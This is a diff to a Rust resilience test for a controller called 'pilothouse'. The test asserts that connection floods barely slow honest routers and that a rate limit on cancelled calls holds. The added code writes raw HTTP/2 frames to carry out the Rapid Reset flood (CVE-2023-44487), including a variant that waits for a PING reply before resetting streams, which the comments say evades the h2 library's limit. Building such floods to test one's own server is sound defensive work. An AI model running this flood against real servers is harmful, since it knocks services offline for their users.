@@ -1,10 +1,13 @@
 //! Floods: idle connections, connections that trickle bytes, and streams that are reset at once. Honest routers must
 //! hardly notice them, and the memory of the controller stays bounded.
 
+use std::io;
 use std::sync::atomic::{AtomicUsize, Ordering};
 use std::time::{Duration, Instant};
 
+use pilothouse::controller::call_limits::CANCELLED_CALLS;
 use pilothouse::domain::endpoint::Endpoint;
+use pilothouse::domain::timing::millis;
 use pilothouse::net::connect_to;
 use pilothouse::proto::router::WatchRequest;
 use pilothouse::proto::router::router_control_client::RouterControlClient;
@@ -25,6 +28,8 @@ const IDLE: usize = 5_000;
 const TRICKLING: usize = 64;
 /// Number of connections that open and reset streams as fast as possible.
 const RESETTING: usize = 4;
+/// Streams that each of them opens at once: nearly as many as a connection may have.
+const STREAMS_AT_ONCE: usize = 100;
 /// Number of timed calls of each kind.
 const CALLS: usize = 60;
 /// Highest latency of honest routers during a flood, in percent of that without one.
@@ -227,13 +232,19 @@ async fn floods_hardly_slow_others_down_and_take_bounded_memory() {
     assert!(closed.expect("it is closed in time").is_err());
     trickling.shutdown().await;
 
-    let rude = Rude::start(&controller);
+    let (rude, began) = (Rude::start(&controller), Instant::now());
     hardly_slower("4 routers that reset their streams", before, &controller).await;
     let (opened, connections) = rude.stop();
     println!("they opened {opened} streams on {connections} connections");
     assert!(
         connections > RESETTING,
         "the controller closes the connections of a flood"
+    );
+
+    let allowed = CANCELLED_CALLS.burst as usize + (millis(began.elapsed()) / CANCELLED_CALLS.every_ms) as usize;
+    assert!(
+        opened <= RESETTING * allowed + connections * 2 * STREAMS_AT_ONCE,
+        "beyond its limit, a connection ends after one round, while the next one is on its way"
     );
 
     let after = controller.memory_kib();
@@ -258,16 +269,20 @@ impl Rude {
         let thread = std::thread::spawn(move || {
             let (opened, connections) = (AtomicUsize::new(0), AtomicUsize::new(0));
             let flood = async {
-                let floods = securities.iter().map(|security| async {
-                    loop {
-                        if let Ok(dialed) = security.dial(&to).await {
-                            connections.fetch_add(1, Ordering::Relaxed);
-                            // It ends when the controller closes the connection.
-                            let _ = reset_for_ever(dialed.stream, &opened).await;
-                        }
-                        tokio::task::yield_now().await;
-                    }
-                });
+                let floods =
+                    securities
+                        .iter()
+                        .zip([false, true].into_iter().cycle())
+                        .map(async |(security, patient)| {
+                            loop {
+                                if let Ok(dialed) = security.dial(&to).await {
+                                    connections.fetch_add(1, Ordering::Relaxed);
+                                    // It ends when the controller closes the connection.
+                                    let _ = reset_for_ever(dialed.stream, patient, &opened).await;
+                                }
+                                tokio::task::yield_now().await;
+                            }
+                        });
                 futures::future::join_all::<_>(floods).await
             };
             let runtime = tokio::runtime::Builder::new_current_thread()
@@ -292,29 +307,56 @@ impl Rude {
     }
 }
 
-/// Opens streams and resets each immediately, as in CVE-2023-44487.
-async fn reset_for_ever(stream: pilothouse::tls::Stream, opened: &AtomicUsize) -> Result<(), h2::Error> {
-    let (client, connection) = h2::client::handshake(stream).await?;
-    let driven = tokio::spawn(connection);
-    let mut client = client.ready().await?;
-    let outcome = loop {
-        let request = http::Request::post("https://pilothouse/pilothouse.router.v1.RouterControl/Watch")
-            .body(())
-            .unwrap();
-        match client.send_request(request, false) {
-            Ok((_, mut sent)) => {
-                opened.fetch_add(1, Ordering::Relaxed);
-                sent.send_reset(h2::Reason::CANCEL);
-            }
-            Err(error) => break Err(error),
+/// Opens streams and resets them, as in CVE-2023-44487. With `patient`, it resets them only when the controller has
+/// accepted them, which evades the limit of h2.
+///
+/// The frames are written by hand: an HTTP/2 client would take more of the machine than the controller does.
+async fn reset_for_ever(mut stream: pilothouse::tls::Stream, patient: bool, opened: &AtomicUsize) -> io::Result<()> {
+    const PATH: &[u8] = b"/pilothouse.router.v1.RouterControl/Watch";
+    const CANCEL: [u8; 4] = [0, 0, 0, 8];
+    // From the static table of RFC 7541: the method POST, the scheme https, and the name `:path`.
+    let request = [&[0x83, 0x87, 0x04, PATH.len() as u8], PATH].concat();
+    let preface = [&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..], &frame(SETTINGS, 0, 0, &[])].concat();
+    stream.write_all(&preface).await?;
+    for first in (1..).step_by(2 * STREAMS_AT_ONCE) {
+        let ids = || (first..).step_by(2).take(STREAMS_AT_ONCE);
+        let requests = ids().flat_map(|id| frame(HEADERS, END_HEADERS, id, &request));
+        stream.write_all(&requests.collect::<Vec<_>>()).await?;
+        opened.fetch_add(STREAMS_AT_ONCE, Ordering::Relaxed);
+        if patient {
+            ping(&mut stream).await?;
         }
-        // The connection is driven on the same thread.
-        tokio::task::yield_now().await;
-        client = match client.ready().await {
-            Ok(client) => client,
-            Err(error) => break Err(error),
-        };
-    };
-    driven.abort();
-    outcome
+        let resets = ids().flat_map(|id| frame(RST_STREAM, 0, id, &CANCEL));
+        stream.write_all(&resets.collect::<Vec<_>>()).await?;
+        ping(&mut stream).await?;
+    }
+    Ok(())
+}
+
+/// Types of frames and a flag, from RFC 9113, section 6.
+const HEADERS: u8 = 1;
+const RST_STREAM: u8 = 3;
+const SETTINGS: u8 = 4;
+const PING: u8 = 6;
+const END_HEADERS: u8 = 4;
+
+fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
+    [
+        &[0, 0, payload.len() as u8, kind, flags],
+        &stream.to_be_bytes()[..],
+        payload,
+    ]
+    .concat()
+}
+
+/// Returns when the controller has read all that was sent before.
+async fn ping(stream: &mut pilothouse::tls::Stream) -> io::Result<()> {
+    stream.write_all(&frame(PING, 0, 0, &[0; 8])).await?;
+    let mut head = [0; 9];
+    while head[3] != PING {
+        stream.read_exact(&mut head).await?;
+        let length = u32::from_be_bytes([0, head[0], head[1], head[2]]);
+        stream.read_exact(&mut vec![0; length as usize]).await?;
+    }
+    Ok(())
 }
